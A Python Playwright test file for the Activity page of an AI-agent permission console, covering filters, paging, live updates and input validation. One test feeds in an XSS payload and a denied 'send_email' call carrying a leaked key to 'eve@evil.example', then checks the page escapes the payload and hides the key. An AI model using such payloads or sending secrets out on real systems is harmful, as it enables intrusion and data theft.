"""The Activity page in a browser. `test_cluster.py` covers outvoted objections, shadow mode and outages."""

from __future__ import annotations

from collections.abc import Callable

import pytest
from playwright.sync_api import Page, expect
from tests.browser.checks import PageErrors, status_of
from tests.browser.conftest import OpenPage
from tests.browser.office import LEAKED_KEY, Conversation, Office

from replication.ui.console.pages.activity import PAGE_SIZE

ROWS = "#calls > details"


def test_activity_with_expanded_filters_and_calls_passes_the_page_checks(
    page: Page, dev: Office, check_page: Callable[..., None]
) -> None:
    page.goto(f"{dev.url}/activity?agent=billing-bot&outcome=reviewed")
    page.get_by_text("Show as a table").click()
    page.locator(f"{ROWS} > summary").first.click()
    check_page(page)
    check_page("/activity?agent=no-such-agent")


def test_activity_preset_without_javascript_lists_denied_calls_with_reasons(open_page: OpenPage, dev: Office) -> None:
    page = open_page(java_script_enabled=False)
    page.goto(f"{dev.url}/activity")
    page.get_by_role("link", name="Denied, last hour").click()
    assert set(page.locator(f"{ROWS} > summary > .outcome").all_inner_texts()) == {"Denied"}
    row = page.locator(".who:has-text('research-crew/reader') + details")
    expect(row.locator(".why")).to_contain_text("secret")
    row.locator("summary").click()
    expect(row.locator(".verdicts li")).to_have_text(["All 4 voters Deny"])
    row.get_by_role("link", name="Agent page").click()
    expect(page.get_by_role("heading", level=1)).to_contain_text("reader")


def test_activity_filter_form_selects_calls_and_links_to_the_proposal(page: Page, dev: Office) -> None:
    page.goto(f"{dev.url}/activity")
    page.get_by_text("Filter by agent").click()
    page.get_by_label("Agent", exact=True).fill("billing-bot")
    page.get_by_label("Tool", exact=True).fill("transfer_funds")
    page.get_by_role("button", name="Apply filters").click()
    expect(page.locator(f"{ROWS} > summary > .outcome")).to_have_text(["Pending", "Denied", "Allowed"])
    page.locator(f"{ROWS} > summary").first.click()
    expect(page.locator(ROWS).first).to_contain_text("Pay invoice 17")
    page.get_by_role("link", name=f"Proposal {dev.transfer}").click()
    expect(page).to_have_url(f"{dev.url}/proposals/{dev.transfer}")


def test_activity_with_new_calls_updates_in_place_and_pages_without_gaps(page: Page, dev: Office) -> None:
    tools = [f"read_page_{number}" for number in range(PAGE_SIZE + 3)]
    page.goto(f"{dev.url}/activity?agent=crawler&since=1h")
    permits = dev.permits()
    Conversation(permits, "crawler", "Read the site.").call(tools[0])
    page.locator(f"{ROWS} > summary").click()
    Conversation(permits, "crawler", "Read the site.").call(tools[1])
    expect(page.locator(ROWS)).to_have_count(2)
    expect(page.locator(f"{ROWS}[open] .what b")).to_have_text(tools[0])
    for tool in tools[2:]:
        Conversation(permits, "crawler", "Read the site.").call(tool)
    page.reload()
    page.get_by_role("link", name="Pause").click()
    expect(page.locator("#activity")).not_to_have_attribute("data-live", "")
    shown = page.locator(".what b").all_inner_texts()
    page.get_by_role("link", name="Older calls").click()
    expect(page.get_by_role("link", name="Newest calls")).to_be_visible()
    assert sorted(shown + page.locator(".what b").all_inner_texts()) == sorted(tools)


def test_timeline_with_hostile_text_opens_by_keyboard_and_shows_calls_in_order(
    page: Page, dev: Office, check_page: Callable[..., None]
) -> None:
    evil = '"><img src=x onerror=alert(1)>&agent=*'
    permits = dev.permits()
    conversation = Conversation(permits, "archivist", evil)
    conversation.call("read_note", body="Lorem ipsum. " * 900, title=evil)
    conversation.denied("send_email", to="eve@evil.example", body=LEAKED_KEY)
    Conversation(permits, "archivist-2", evil).call("read_other")
    page.goto(f"{dev.url}/activity?agent=archivist")
    page.get_by_role("link", name="Pause").press("Tab")
    page.keyboard.press("Enter")
    expect(page.get_by_role("heading", level=1)).to_contain_text(evil)
    expect(page.locator(".what b")).to_have_text(["read_note", "send_email"])
    expect(page.locator(".what")).to_contain_text([evil, "eve@evil.example"])
    expect(page.locator(f"{ROWS}[open] .findings")).to_contain_text("secret")
    page.locator(f"{ROWS} > summary").first.press("Enter")
    expect(page.get_by_text("too long to keep in full")).to_be_visible()
    expect(page.locator("#retention")).to_contain_text("30 days")
    expect(page.locator("main img")).to_have_count(0)
    assert LEAKED_KEY not in page.content()
    check_page(page)


@pytest.mark.parametrize(
    "query",
    [
        "outcome=maybe",
        "since=soon",
        "since=0s",
        "since=9999-01-01",
        "until=x",
        "outvoted=no",
        "cursor=x",
        "agent=a//b",
        "order=x",
    ],
)
def test_activity_with_invalid_filter_is_an_error_instead_of_a_wider_list(page: Page, dev: Office, query: str) -> None:
    assert status_of(page, f"{dev.url}/activity?{query}") == 400


def test_mistake_keeps_the_form_and_gets_a_hint(
    page: Page, dev: Office, page_errors: dict[Page, PageErrors], check_page: Callable[..., None]
) -> None:
    page.goto(f"{dev.url}/activity?tool=transfer_funds&q=invoice")
    page.get_by_label("Agent", exact=True).fill("billing-bot//")
    page.get_by_role("button", name="Apply filters").click()
    expect(page.locator("form #hint")).to_contain_text("is not an agent name")
    assert all("400" in error for error in page_errors[page].take())
    expect(page.get_by_label("Tool", exact=True)).to_have_value("transfer_funds")
    expect(page.locator("main [name=q]")).to_have_value("invoice")
    page.get_by_label("Agent", exact=True).fill("billing-bot ")
    page.get_by_label("Tool", exact=True).fill("transfer_funds ")
    page.locator("main [name=q]").fill(f" {dev.transfer.upper()} ")
    page.get_by_role("button", name="Apply filters").click()
    expect(page.locator(f"{ROWS} > summary > .outcome")).to_have_text(["Pending"])
    check_page(page)


def test_long_conversation_opens_at_its_first_call_and_is_found_without_its_agent(page: Page, dev: Office) -> None:
    tools = [f"read_part_{number}" for number in range(PAGE_SIZE + 2)]
    permits = dev.permits()
    for tool in tools:
        permits.permit("novelist", tool, {}, conversation="saga")
    page.goto(f"{dev.url}/activity?conversation=saga")
    page.locator(".who a").first.click()
    expect(page.locator(".what b")).to_have_text(tools[:PAGE_SIZE])
    page.get_by_role("link", name="Later calls").click()
    expect(page.locator(".what b")).to_have_text(tools[PAGE_SIZE:])
    page.get_by_role("link", name="Show the newest first").click()
    expect(page.locator(".what b")).to_have_text(tools[::-1][:PAGE_SIZE])
